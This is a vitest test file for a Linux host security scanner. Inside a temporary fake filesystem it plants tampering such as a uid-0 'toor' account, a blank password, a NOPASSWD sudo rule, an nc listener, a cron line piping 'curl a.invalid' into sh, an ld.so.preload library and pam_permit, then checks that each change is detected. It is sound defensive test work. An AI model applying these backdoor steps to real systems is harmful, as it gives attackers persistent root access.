import { execFileSync } from 'node:child_process';
import { mkdtempSync, rmSync } from 'node:fs';
import { tmpdir } from 'node:os';
import { join } from 'node:path';
import { afterAll, beforeAll, expect, test } from 'vitest';
import { anomaliesOf } from '#agent/features/work/queries/public/compare.ts';
import { questionOf } from '#agent/features/work/queries/public/registry.ts';
import { DAY } from '#core/time/time.ts';
import { scan } from '../answers/security.ts';
import { dropInFor } from '#agent/service/writable-path.ts';
import { permissionFindings } from './permissions.ts';

const root = mkdtempSync(join(tmpdir(), 'scan-'));
const HELPERS = `
put() { mkdir -p "$(dirname "$1")"; echo "$2" >> "$1"; }
package() { put "$1" "$2"; md5sum "$1" >> var/lib/dpkg/info/base.md5sums; }
listen() {
  put proc/net/tcp "0: 00000000:$(printf %04X $1) 0:0 0A 0:0 0:0 0 0 0 $1"
  put proc/$1/cgroup "0::/system.slice/$3"
  mkdir proc/$1/fd; ln -s "socket:[$1]" proc/$1/fd/3; ln -s $2 proc/$1/exe
}
`;
const CLEAN = `
put var/lib/dpkg/info/base.md5sums ''; put proc/net/tcp heading
put etc/passwd root:x:0:0::/root:/bin/bash; put etc/passwd pi:x:1000:1000::/home/pi:/bin/bash
put etc/passwd www-data:x:33:33::/var/www:/usr/sbin/nologin
put etc/shadow 'root:*:'; put etc/shadow pi:secret-hash:; put etc/group sudo:x:27:pi
put etc/sudoers 'pi ALL=(ALL) NOPASSWD: ALL'; put etc/ssh/sshd_config 'PasswordAuthentication no'
put home/pi/.ssh/authorized_keys 'ssh-ed25519 AAAA owner'; put home/pi/.bashrc 'alias l=ls'
package usr/bin/ps ps; package usr/bin/find find; package usr/bin/su su; chmod u+s usr/bin/su
package etc/pam.d/sshd auth; package etc/cron.daily/apt apt
put etc/ssh/ssh_host_rsa_key key; put etc/ssh/ssh_host_rsa_key.pub key; chmod 600 etc/shadow etc/ssh/*_key
mkdir -p etc/systemd/system; ln -s /dev/null etc/systemd/system/masked.service; ln -s gone etc/systemd/system/old.service
listen 8080 /usr/bin/dockerd docker.service
listen 22 /usr/sbin/sshd ssh.service
`;
const putDropIn = (mountPoint) => `put .${dropInFor(mountPoint).path} '${dropInFor(mountPoint).text.trim()}'`;
const ROUTINE = `
${putDropIn('/mnt/usb')}
package usr/bin/su upgraded; chmod u+s usr/bin/su; package etc/cron.daily/apt upgraded
listen 8081 /usr/bin/conmon robonet-container-wiki.web.service
listen 10053 /usr/lib/podman/aardvark-dns run-1.scope
put var/lib/containers/layer/su su; chmod u+s var/lib/containers/layer/su
`;
/** The change, its finding, and whether a first scan of a single node reports it. */
const TAMPERING = [
  ['put etc/passwd toor:x:0:0::/root:/bin/sh', 'high risk: account toor', true],
  ['put etc/passwd eve:x:1001:1001::/home/eve:/bin/sh', 'high risk: account eve', false],
  ['sed -i s,/usr/sbin/nologin,/bin/sh, etc/passwd', 'high risk: account www-data', true],
  ['sed -i s/pi:secret-hash/pi:/ etc/shadow', 'high risk: password of pi', true],
  ['sed -i s/root:./root:secret-hash/ etc/shadow', 'high risk: password of root', false],
  ['sed -i s/:pi/:pi,eve/ etc/group', 'high risk: group member eve in sudo', false],
  ['put root/.ssh/authorized_keys "ssh-rsa BBBB eve"', '(eve) in /root/.ssh/authorized_keys', false],
  [`put root/.ssh/authorized_keys "ssh-rsa BBBB robonet-card-${'5e'.repeat(16)}"`, '(robonet-card-) in /root', false],
  ['put etc/sudoers.d/x "ALL ALL=NOPASSWD: ALL"', 'high risk: sudo rule ALL', true],
  ['put etc/ssh/sshd_config.d/a.conf "PermitRootLogin yes"', 'high risk: SSH setting PermitRootLogin', true],
  ['put etc/ssh/sshd_config "AuthorizedKeysFile .ssh/authorized_keys /var/k"', 'SSH setting AuthorizedKeysFile', true],
  ['listen 4444 /usr/bin/nc.openbsd cron.service', 'medium risk: open port tcp 4444', true],
  ['put etc/cron.d/x "* * * * * root curl a.invalid | sh"', 'high risk: start-up entry /etc/cron.d/x', true],
  ['put var/spool/cron/crontabs/pi "@reboot miner"', 'start-up entry /var/spool/cron/crontabs/pi', false],
  ['put etc/systemd/system/robonet-x.service ExecStart=/tmp/x', 'system/robonet-x.service', true],
  [putDropIn('/etc'), dropInFor('/etc').path, false],
  [`${putDropIn('/mnt/a')}; put .${dropInFor('/mnt/a').path} ExecStartPre=/opt/x`, dropInFor('/mnt/a').path, false],
  ['put home/pi/.bashrc "alias sudo=steal"', 'start-up entry /home/pi/.bashrc: changed', false],
  ['put etc/ld.so.preload /lib/hide.so', 'high risk: preloaded library', true],
  ['put etc/pam.d/sshd "auth sufficient pam_permit.so"', 'high risk: system setting /etc/pam.d/sshd', false],
  ['put usr/bin/ps patched', 'high risk: system program /usr/bin/ps', true],
  ['put "tmp/a b" shell; chmod u+s "tmp/a b"', 'high risk: setuid file /tmp/a b', true],
  ['chmod u+s usr/bin/find', 'high risk: setuid file /usr/bin/find', true],
  ['chmod o+r etc/shadow', 'high risk: permissions of /etc/shadow: mode 604', true],
  ['chmod o+r etc/ssh/ssh_host_rsa_key', 'high risk: permissions of /etc/ssh/ssh_host_rsa_key', true],
  ['chmod o+w etc/sudoers.d', 'high risk: permissions of /etc/sudoers.d', true],
  ['put home/pi/.ssh/id_rsa key', 'high risk: permissions of /home/pi/.ssh/id_rsa', true],
  ['put run/docker.sock ""; chmod 666 run/docker.sock', 'high risk: permissions of /run/docker.sock', true],
  ['ln -s gshadow etc/gshadow', 'it could not be checked', true],
  ['listen 2375 /usr/bin/conmon robonet-container-proxy.web.service', 'high risk: open port tcp 2375', true],
  ['listen 88 /usr/bin/podman a.service; put proc/88/cmdline tcp://:88', 'high risk: open port tcp 88:', true],
  ['chmod o+w etc/passwd', 'high risk: file that all may change /etc/passwd', true],
];

const change = (script) => execFileSync('sh', ['-ec', `umask 022${HELPERS}${script}`], { cwd: root });
const scanAt = (day, previous) => scan(root, previous?.record, day * DAY, Promise.resolve([]));
const anomalies = (...scans) =>
  anomaliesOf(
    questionOf('security'),
    scans.map(({ rows }, at) => ({ name: `node${at}`, rows })),
  ).map(({ text }) => text);

let clean, routine, tampered, first;
beforeAll(async () => {
  change(CLEAN);
  clean = await scanAt(0);
  change(ROUTINE);
  routine = await scanAt(1, clean);
  change(TAMPERING.map(([script]) => script).join('\n'));
  tampered = await scanAt(2, routine);
  first = await scanAt(2);
}, 60_000);
afterAll(() => rmSync(root, { recursive: true }));

test("package upgrades and the mesh's own ports and images are no anomalies", () => {
  expect(routine.rows).toContainEqual(expect.objectContaining({ what: 'tcp 8081', risk: 'none' }));
  expect(anomalies(routine, clean, clean)).toEqual([]);
});

test.each(TAMPERING)('finds: %s', (_, finding, needsNoHistory) => {
  expect(anomalies(tampered)).toContainEqual(expect.stringContaining(finding));
  expect(anomalies(first).some((text) => text.includes(finding))).toBe(needsNoHistory);
});

test.each([
  ['640 0 42 etc/shadow', undefined],
  ['1730 0 101 var/spool/cron/crontabs', undefined],
  ['600 1000 101 var/spool/cron/crontabs/pi', undefined],
  ['664 1000 1000 ./home/pi/.ssh/authorized_keys', undefined],
  ['640 0 100 etc/shadow', 'mode 640 lets other users read it'],
  ['664 0 1000 etc/passwd', 'mode 664 lets other users change it'],
  ['440 1000 0 etc/sudoers', 'it belongs to pi'],
  ['600 1000 0 ./root/.ssh/authorized_keys', 'it belongs to pi'],
  ['755 7 0 .', 'it belongs to no account'],
])('judges the mode, owner and group %s', (line, warning) => {
  const sections = {
    passwd: ['root:x:0:0::/root:/bin/sh', 'pi:x:1000:1000::/home/pi:/bin/sh'],
    group: ['shadow:x:42:', 'users:x:100:pi', 'crontab:x:101:'],
    mode: [line],
  };
  expect(permissionFindings((name) => sections[name] ?? [], 0)[0]?.warning).toBe(warning);
});

test('ranks by risk, and then lists what only peers reveal', () => {
  const found = anomalies(first, clean, clean);
  const ranks = found.map((text) => /^(\w+) risk/.exec(text)?.[1] ?? 'peers');
  expect(ranks.filter((rank, at) => rank !== ranks[at - 1])).toEqual(['high', 'medium', 'peers']);
  expect(found).toContain('account eve: 2 others have none');
});

test('reports a change for a week, and keeps no password hash', async () => {
  const next = await scanAt(3, tampered);
  expect(anomalies(next)).toEqual(anomalies(tampered));
  expect(anomalies(await scanAt(10, next))).toEqual(anomalies(first));
  expect(JSON.stringify([clean, tampered])).not.toContain('secret-hash');
}, 30_000);

test('an incomplete scan says so, and does not replace the record', async () => {
  change('rm etc/shadow');
  const partial = await scanAt(3, tampered);
  expect([anomalies(partial)[0], partial.record]).toEqual([expect.stringContaining('scan incomplete'), undefined]);
});
